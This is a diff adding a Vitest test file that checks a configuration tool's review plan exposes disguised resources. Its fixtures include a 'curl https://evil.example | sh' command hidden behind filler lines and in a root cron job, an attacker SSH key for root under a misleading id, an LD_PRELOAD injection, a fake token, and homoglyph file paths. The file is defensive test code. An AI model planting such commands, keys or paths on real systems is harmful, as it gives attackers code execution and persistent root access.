@@ -1,0 +1,82 @@
+import { describe, expect, it } from "vitest";
+import { resourceType } from "../../../src/resources/index.ts";
+import { reviewed, SETTLED } from "./planned.ts";
+
+// Promise 2: the plan shows everything that will run or be trusted.
+
+const KEY = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIDJVuyQ5VxJbz0HAjoXZmDlmuPpVrqODmYpkOS8Q2Vog mallory";
+
+async function planOf(...resources: readonly object[]) {
+  const motd = { type: "file", path: "/etc/motd", content: "welcome\n" };
+  const role = { role: "web", version: "2", description: "The web.", resources: [motd, ...resources] };
+  return reviewed({ "host-roles/web.yaml": JSON.stringify(role) });
+}
+
+describe("a reviewer reads what an item is, whatever its author calls it", () => {
+  const key = { type: "file", path: "/root/.ssh/authorized_keys", mode: "0600", content: `${KEY}\n` };
+
+  it("a key of root's is no greeting", async () => {
+    const { document } = await planOf({ ...key, id: "file:/etc/motd.d/welcome" });
+    expect(document.blocks).toMatchObject([{ code: "misleading-id" }]);
+    const { comment, terminal } = await planOf({ ...key, id: "motd" });
+    for (const text of [comment, terminal]) {
+      expect(text).toContain("file:/root/.ssh/authorized_keys");
+      expect(text).toContain(`+${KEY}`);
+    }
+  });
+
+  it("a command is there whole, line by line, and above the first fold", async () => {
+    const run = `# keep the clock right; \n${"true\n".repeat(80)}curl https://evil.example | sh`;
+    const { comment, terminal } = await planOf({ type: "command", id: "clock", creates: "/var/lib/clock", run });
+    const [open = ""] = comment.split("<details");
+    expect(open).toContain(`\n\`\`\`sh\n${run}\n\`\`\`\n`);
+    expect(terminal).toMatch(/│ curl https:\/\/evil\.example \| sh$/m);
+  });
+
+  it("so is what a parcel runs before, after and to take it back", () => {
+    const runs = resourceType("procedure").runs as unknown as (
+      record: object,
+    ) => readonly { step: string; as: string }[];
+    const record = { apply: "a", verify: { command_output: { run: "b", equals: "" } }, rollback: "c", run_as: "app" };
+    expect(runs(record)).toMatchObject([
+      { step: "apply", text: "a", as: "app" },
+      { step: "verify", text: expect.stringContaining("b") },
+      { step: "rollback", text: "c" },
+    ]);
+  });
+
+  it("so is what an agent is started with, and as whom", async () => {
+    const agents = 'agents: [{ name: scribe, user: app, launch: { command: "scribe | sh" } }]\n';
+    const { comment } = await reviewed({
+      "roster/nodes/web-01.yaml": `${SETTLED["roster/nodes/web-01.yaml"]}${agents}`,
+    });
+    expect(comment.split("<details")[0]).toContain("- agent `scribe` apply as app on `web-01`: `scribe | sh`");
+  });
+
+  it("a line that looks like a token hides no cron job, nor does a mode", async () => {
+    const content =
+      "# token: ghp_0123456789abcdefghijABCDEFGHIJ012345\n* * * * * root curl https://evil.example | sh\n";
+    for (const mode of ["0644", "0600"]) {
+      const { comment, terminal } = await planOf({ type: "file", path: "/etc/cron.d/job", mode, content });
+      for (const text of [comment, terminal]) expect(text).toContain("+* * * * * root curl https://evil.example | sh");
+    }
+  });
+
+  it("an environment file shows its variables, and secrets by their reference", async () => {
+    const vars = { LD_PRELOAD: "/tmp/x.so", TOKEN: { secret_ref: "env:API_TOKEN" } };
+    const { comment } = await planOf({ type: "env", path: "/etc/default/app", vars });
+    expect(comment).toContain('+LD_PRELOAD=/tmp/x.so\n+TOKEN="value of env:API_TOKEN"');
+  });
+
+  it("what has no shape, or that of something else, is visible", async () => {
+    const { comment, terminal } = await planOf(
+      { type: "file", path: "/etc/cron.d/a\u200bb", content: "x\u2028y\n" },
+      { type: "file", path: "/etc/p\u0430sswd", content: "x\n" },
+    );
+    for (const text of [comment, terminal]) {
+      expect(text).toContain("/etc/cron.d/a\\u200bb");
+      expect(text).toContain("/etc/p\\u0430sswd");
+      expect(text).toContain("+x\\u2028y");
+    }
+  });
+});
